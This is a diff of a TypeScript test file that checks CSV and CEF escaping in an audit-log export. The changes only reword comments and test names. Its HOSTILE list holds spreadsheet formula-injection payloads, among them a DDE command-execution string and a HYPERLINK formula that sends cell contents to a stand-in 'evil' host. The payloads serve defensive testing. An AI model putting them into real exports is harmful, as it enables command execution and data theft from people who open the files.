@@ -4,7 +4,7 @@ import { cefHeader, cefLine, cefValue } from '../../../../../src/audit/rules/exp
 import { csvField, csvRecord } from '../../../../../src/audit/rules/export/csv.ts';
 import { repeats } from '../../../../runner/selection.ts';
 
-/** What has made spreadsheets calculate, call out, or break a line: OWASP's list and what was found in the wild. */
+/** Inputs known to trigger formulas, external calls or line breaks: OWASP's list and cases from the wild. */
 export const HOSTILE = [
   ...['=1+1', '+1', '-1', '@SUM(1)', '\t=1', '\r=1', '\n=1', ' =1', "'=1", '\u00a0=1', '|calc', '%0a=1'],
   ...["=cmd|' /C calc'!A0", '=HYPERLINK("http://evil/?"&A1)', '＝1+1', '＋1', '－1', '＠A', '\u200b=1', '\ufeff=1'],
@@ -26,7 +26,7 @@ export const HOSTILE = [
   ],
 ];
 
-/** RFC 4180, read by its rules alone. */
+/** A strict RFC 4180 reader. */
 const readCsv = (text: string): string[][] => {
   const records: string[][] = [];
   for (const line of text.split('\r\n').slice(0, -1)) {
@@ -39,23 +39,23 @@ const readCsv = (text: string): string[][] => {
 
 const texts = fc.oneof(fc.string({ unit: 'binary' }), fc.constantFrom(...HOSTILE), fc.string());
 const beginsFormula = (cell: string): boolean => /^[\s\u200b\ufeff"]*[=+\-@|%＝＋－＠]/u.test(cell);
-/** Also where `;` cuts a line into cells, whatever the quotes around the field say. */
+/** Even if `;` splits the line into cells regardless of quotes. */
 const isFormula = (field: string): boolean => field.split(';').some(beginsFormula);
 const CONTROL = /[\p{Cc}\p{Cf}\p{Zl}\p{Zp}]/u;
 
 describe('a field of CSV', () => {
-  it.each(HOSTILE)('is no formula and one line: %j', (text) => {
+  it.each(HOSTILE)('is one line and not a formula: %j', (text) => {
     const [[field = ''] = []] = readCsv(csvRecord([text]));
     expect(isFormula(field)).toBe(false);
     expect(CONTROL.test(field)).toBe(false);
   });
 
-  it('is as it was where it is harmless', () => {
+  it('is unchanged if harmless', () => {
     for (const text of ['', 'customer.created', '{"a":1}', '2026-11-22T10:00:00.000Z', 'Ünïcödé 漢字', "it's", 'a-b'])
       expect(csvField(text)).toBe(`"${text.replaceAll('"', '""')}"`);
   });
 
-  it('never is a formula, never breaks its record', () => {
+  it('is never a formula and never breaks its record', () => {
     fc.assert(
       fc.property(fc.array(texts, { minLength: 1, maxLength: 12 }), (fields) => {
         const [record = [], ...more] = readCsv(csvRecord(fields));
@@ -69,7 +69,7 @@ describe('a field of CSV', () => {
 });
 
 describe('CEF', () => {
-  it('escapes the header’s and the extension’s own characters', () => {
+  it('escapes the special characters of the header and the extension', () => {
     expect(cefHeader('a|b\\c=d')).toBe('a\\|b\\\\c=d');
     expect(cefValue('a|b\\c=d\ne')).toBe('a|b\\\\c\\=d\\\\u000ae');
   });
